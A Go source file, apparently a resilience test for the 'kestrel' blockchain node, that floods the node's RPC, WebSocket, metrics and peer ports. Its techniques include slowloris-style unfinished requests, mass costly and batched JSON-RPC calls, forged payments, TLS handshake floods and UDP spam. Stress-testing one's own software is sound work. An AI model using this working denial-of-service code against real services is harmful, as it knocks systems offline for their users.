package main

import (
	"bufio"
	"bytes"
	"crypto/tls"
	"encoding/binary"
	"flag"
	"fmt"
	"io"
	"maps"
	"math/rand/v2"
	"net"
	"net/url"
	"slices"
	"strings"
	"sync"
	"sync/atomic"
	"time"

	"github.com/ethereum/go-ethereum/common"
	"github.com/ethereum/go-ethereum/core/types"
	"github.com/ethereum/go-ethereum/crypto"

	"kestrel/api"
	"kestrel/chain"
	"kestrel/internal/node/eth"
	"kestrel/internal/state/ethtx"
)

var (
	attack      = flag.String("attack", "", "one of those that 'attacks' prints")
	peerPort    = flag.String("peer", "", "HOST:PORT")
	metricsPort = flag.String("metrics", "", "HOST:PORT")
	block       = flag.Uint64("block", 1, "the block of -seq")
	oldID       = flag.String("id", "", "a final purchase")
	floodToken  = flag.String("token", "", "the attacker's own")
)

func init() {
	commands["attacks"] = func() { fmt.Println(strings.Join(slices.Sorted(maps.Keys(attacks())), " ")) }
	commands["flood"] = flood
}

const (
	mebibyte = 1 << 20
	// The node takes at most 16,000 connections. Calls come on fewer, since each of those holds a goroutine of ours too.
	everyPlace, callers = 16_500, 3000
)

var sent atomic.Int64

// flood is one client, at 127.0.0.2, that does the costliest thing that it can think of. It prints "begun" once it has its connections.
func flood() {
	attacks()[*attack]()
	fmt.Println("begun")
	time.Sleep(*lasts)
	fmt.Println(sent.Load()/1e6, "MB sent")
}

// attacks fails if the node serves a method that none of them calls.
func attacks() map[string]func() {
	target := get(url.Parse(urls()[0]))
	host := target.Host
	filler := bytes.Repeat([]byte(" "), mebibyte)
	all := map[string]func(){
		"idle-sockets": func() { crowd(host, everyPlace, func(c net.Conn, _ int) { upgrade(c, "/", "") }) },
		"unfinished-heads": func() {
			crowd(host, everyPlace, repeat(1, []byte("POST / HTTP/1.1\r\n"+strings.Repeat("a: b\r\n", 2700))))
		},
		"unfinished-posts": func() { crowd(host, everyPlace, repeat(1, post("/", filler)[:mebibyte])) },
		"unfinished-messages": func() {
			message := frame(filler)[:mebibyte]
			crowd(host, everyPlace, func(c net.Conn, _ int) { upgrade(c, "/", ""); write(c, message) })
		},
		"pages": func() {
			pages := [][]byte{page("/metrics"), page("/readyz"), page("/livez"), page("/")}
			crowd(host, callers, func(c net.Conn, i int) { go drain(c); repeat(1e9, pages[i%len(pages)])(c, i) })
		},
		"history": func() {
			want := append(binary.BigEndian.AppendUint64([]byte{0xcf}, 1<<40), 0, 0, 0, 0)
			crowd(host, callers, repeat(1e9, post("/history", want)))
		},
		"relay": func() {
			var network api.Network
			must(call(urls()[0], api.MethodNetwork, "{}", &network))
			headers := fmt.Sprintf("Kestrel-Chain: %s\r\n", network.ChainID)
			pings := frame(bytes.Repeat([]byte{2, 1, 1}, 1000))
			pings[0] = 0x82
			crowd(host, callers, func(c net.Conn, i int) {
				upgrade(c, "/relay", fmt.Sprintf("%sKestrel-Link: %d\r\nSec-WebSocket-Protocol: kestrel.relay.%d\r\n", headers, i, i%15)) // One of these versions is right.
				go drain(c)
				repeat(1e9, pings)(c, i)
			})
		},
		"metrics-port": func() { crowd(*metricsPort, callers, repeat(1e9, page("/metrics"))) },
		"peer-port":    floodPeerPort,
	}
	if target.Scheme == "https" {
		tlsHost = host
		all["handshakes"] = func() { floodAsStranger(host) }
	}
	asked := map[string]bool{}
	for name, calls := range costliestCalls() {
		for _, c := range calls {
			asked[c.method] = true
		}
		all[name] = func() { floodCalls(host, calls) }
	}
	var document struct{ Methods []struct{ Name string } }
	must(call(urls()[0], api.MethodDiscover, "{}", &document))
	for _, method := range document.Methods {
		if !asked[method.Name] {
			must(fmt.Errorf("no attack calls %s", method.Name))
		}
	}
	return all
}

type costly struct {
	method string
	params func() string
}

func with(method, format string, args ...any) costly {
	params := fmt.Sprintf(format, args...)
	return costly{method, func() string { return params }}
}

func costliestCalls() map[string][]costly {
	var network api.Network
	var status api.Status
	must(call(urls()[0], api.MethodNetwork, "{}", &network))
	must(call(urls()[0], api.MethodStatus, "{}", &status))
	expiry, junk := chain.ExpiryAt(status.Slot.Start().Add(50*time.Second)), strings.Repeat("01", mebibyte/2-200)
	purchase := func() *chain.Purchase {
		return &chain.Purchase{Payer: amongKey.Public().Address(), Payee: payee(), Amount: 1 + chain.Amount(rand.IntN(1e6)), Expiry: expiry}
	}
	send := func(forged bool) costly {
		return costly{api.MethodSend, func() string {
			p := purchase().Sign(network.ChainID, status.Lane, rand.Uint64(), amongKey)
			if forged {
				p.Nonce++
			}
			return fmt.Sprintf(`{"payment":"0x%x","wait":"final","proof":true}`, p.Append(nil))
		}}
	}
	accounts := make([]string, 10_000)
	for i := range accounts {
		accounts[i] = fmt.Sprintf(`"0x%040x"`, i+1)
	}
	calls := map[string][]costly{
		"sends": {send(false)}, "forged-sends": {send(true)},
		"waits": {{api.MethodPayment, func() string {
			return fmt.Sprintf(`{"id":"%s","wait":"final","timeout_ms":30000}`, purchase().ID(network.ChainID))
		}}},
		"proofs": {
			with(api.MethodPayment, `{"id":%q,"proof":true}`, *oldID), with(api.MethodBalance, `{"account":%q,"proof":true}`, *to),
			with(api.MethodBalance, `{"account":%q,"not_before":999999999}`, *to),
		},
		"blocks": {with(api.MethodBlock, `{"number":%d,"receipts":true,"sub_blocks":true}`, *block), with(api.MethodBlock, `{"number":%d,"receipts":true}`, *block)},
		"subscriptions": {
			with(api.MethodSubscribe, `{"from_seq":%d,"signed":true}`, *seq), with(api.MethodSubscribe, `{}`), with("eth_subscribe", `["newHeads"]`),
			with(api.MethodSubscribe, `{"from_seq":1,"accounts":[%s]}`, strings.Join(accounts, ",")),
		},
		"restarts": {
			with(api.MethodConsent, `{"proof":"0x%s"}`, junk), with(api.MethodRestart, `{"proofs":"0x%s"}`, junk),
			with(api.MethodWithdraw, `{"act":"0x","appointments":[%s"0x"]}`, strings.Repeat(`"0x",`, mebibyte/5-100)),
		},
		"small-calls": {
			with(api.MethodNetwork, `{}`), with(api.MethodStatus, `{}`), with(api.MethodEvidence, `{}`), with(api.MethodGovernance, `{}`),
			with(api.MethodEpochs, `{}`), with(api.MethodDiscover, `{}`), with(api.MethodAct, `{"subject":"validators"}`),
			with(api.MethodUnsubscribe, `{"subscription":1}`), with("eth_unsubscribe", `["0x1"]`),
		},
	}
	key, to20 := get(crypto.GenerateKey()), common.Address(payee())
	transfer := func() []byte {
		terms := &types.DynamicFeeTx{Nonce: uint64(rand.IntN(100)), To: &to20, Gas: chain.TransferGas}
		return get(types.MustSignNewTx(key, ethtx.Signer(network.ChainID), terms).MarshalBinary())
	}
	raw := func() string { return fmt.Sprintf(`["0x%x"]`, transfer()) }
	calls["ethereum-sends"] = []costly{{"eth_sendRawTransaction", raw}, {"eth_sendRawTransactionSync", raw}}
	calls["transfers"] = []costly{{api.MethodSend, func() string {
		return fmt.Sprintf(`{"payment":"0x%x"}`, get(chain.NewTransfer(network.ChainID, status.Lane, transfer())).Append(nil))
	}}}
	for name := range eth.Methods {
		c, group := with(name, `[%s0]`, strings.Repeat("0,", 16_000)), "ethereum-parameters"
		calls[group] = append(calls[group], c)
		switch group = "ethereum-reads"; {
		case name == "eth_feeHistory":
			c = with(name, `[1024,"latest",[1,2,3]]`)
		case name == "eth_getBalance", name == "eth_getTransactionCount":
			c = with(name, `[%q,"%#x"]`, *to, *seq-1)
		case strings.HasSuffix(name, "AndIndex"):
			c = with(name, `["%#x","0x0"]`, *seq)
		case strings.HasPrefix(name, "eth_getBlock"):
			c = with(name, `["%#x",true]`, *seq)
		case strings.HasPrefix(name, "eth_getTransaction"):
			c = with(name, `["0x%064x"]`, 1)
		default:
			continue
		}
		calls[group] = append(calls[group], c)
	}
	return calls
}

// floodCalls repeats each call singly and in the largest batches, over HTTP and WebSockets, with and without reading the answers.
func floodCalls(host string, calls []costly) {
	var forms [][4][]byte
	for _, c := range calls {
		one := func() string {
			return fmt.Sprintf(`{"jsonrpc":"2.0","id":1,"method":%q,"params":%s}`, c.method, c.params())
		}
		list := []string{one()}
		for len(list) < 1000 && (len(list)+1)*(len(list[0])+10) < mebibyte {
			list = append(list, one())
		}
		var singly []byte
		for _, call := range list {
			singly = append(singly, frame([]byte(call))...)
		}
		batch := []byte("[" + strings.Join(list, ",") + "]")
		forms = append(forms, [4][]byte{singly, frame(batch), post("/", []byte(list[0])), post("/", batch)})
	}
	crowd(host, callers, func(c net.Conn, i int) {
		form, reads := i/len(forms)%4, i/len(forms)/4%2 == 0
		if form < 2 {
			upgrade(c, "/", "")
		}
		if reads {
			go drain(c)
		}
		repeat(1e9, forms[i%len(forms)][form])(c, i)
	})
}

// floodAsStranger makes the node shake hands again and again, and then shows it a false token.
func floodAsStranger(host string) {
	for range 500 {
		go func() {
			for {
				if c, err := connect(host); err == nil {
					write(c, []byte("GET / HTTP/1.1\r\nHost: a\r\nAuthorization: Bearer kestrel_false\r\n\r\n"))
					drain(c)
					c.Close()
				}
			}
		}()
	}
}

// floodPeerPort holds idle connections, shakes hands without a key, and sends datagrams.
func floodPeerPort() {
	crowd(*peerPort, callers, func(c net.Conn, i int) {
		for err := error(nil); i%30 == 0 && err == nil; c, err = stranger.Dial("tcp", *peerPort) {
			tls.Client(c, &tls.Config{InsecureSkipVerify: true}).Handshake()
			c.Close()
		}
	})
	go func() {
		for c, packet := get(net.Dial("udp", *peerPort)), make([]byte, 1200); ; c.Write(packet) {
			binary.BigEndian.PutUint64(packet, rand.Uint64())
		}
	}()
}

var (
	stranger = net.Dialer{LocalAddr: &net.TCPAddr{IP: net.IPv4(127, 0, 0, 2)}, Timeout: 2 * time.Second}
	held     []net.Conn
	tlsHost  string
)

func connect(host string) (net.Conn, error) {
	if host != tlsHost {
		return stranger.Dial("tcp", host)
	}
	// The cheapest exchange for the attacker.
	return (&tls.Dialer{NetDialer: &stranger, Config: &tls.Config{InsecureSkipVerify: true, CurvePreferences: []tls.CurveID{tls.X25519}}}).Dial("tcp", host)
}

func hostAndToken() string {
	if *floodToken == "" {
		return "Host: a\r\n"
	}
	return "Host: a\r\nAuthorization: Bearer " + *floodToken + "\r\n"
}

// crowd opens as many of n connections as it can, and then uses them all at once.
func crowd(host string, n int, use func(c net.Conn, i int)) {
	held = make([]net.Conn, n)
	var dialling sync.WaitGroup
	for first := range 16 {
		dialling.Go(func() {
			for i, err := first, error(nil); i < n && err == nil; i += 16 {
				held[i], err = connect(host)
			}
		})
	}
	dialling.Wait()
	for i, c := range held {
		if c != nil {
			go use(c, i)
		}
	}
}

func write(c net.Conn, data []byte) bool {
	n, err := c.Write(data)
	sent.Add(int64(n))
	return err == nil
}

func repeat(times int, data []byte) func(net.Conn, int) {
	return func(c net.Conn, _ int) {
		for i := 0; i < times && write(c, data); i++ {
		}
	}
}

func drain(c net.Conn) { io.Copy(io.Discard, c) }

func page(path string) []byte {
	return []byte("GET " + path + " HTTP/1.1\r\n" + hostAndToken() + "\r\n")
}

func post(path string, body []byte) []byte {
	return fmt.Appendf(nil, "POST %s HTTP/1.1\r\n%sContent-Length: %d\r\n\r\n%s", path, hostAndToken(), len(body), body)
}

func upgrade(c net.Conn, path, headers string) {
	write(c, []byte("GET "+path+" HTTP/1.1\r\n"+hostAndToken()+"Connection: Upgrade\r\nUpgrade: websocket\r\nSec-WebSocket-Version: 13\r\n"+
		"Sec-WebSocket-Key: AAAAAAAAAAAAAAAAAAAAAA==\r\n"+headers+"\r\n"))
	bufio.NewReaderSize(c, 512).ReadString('\n')
}

// frame returns a WebSocket's text message, with a mask of zeroes.
func frame(text []byte) []byte {
	return slices.Concat(binary.BigEndian.AppendUint64([]byte{0x81, 0xff}, uint64(len(text))), make([]byte, 4), text)
}
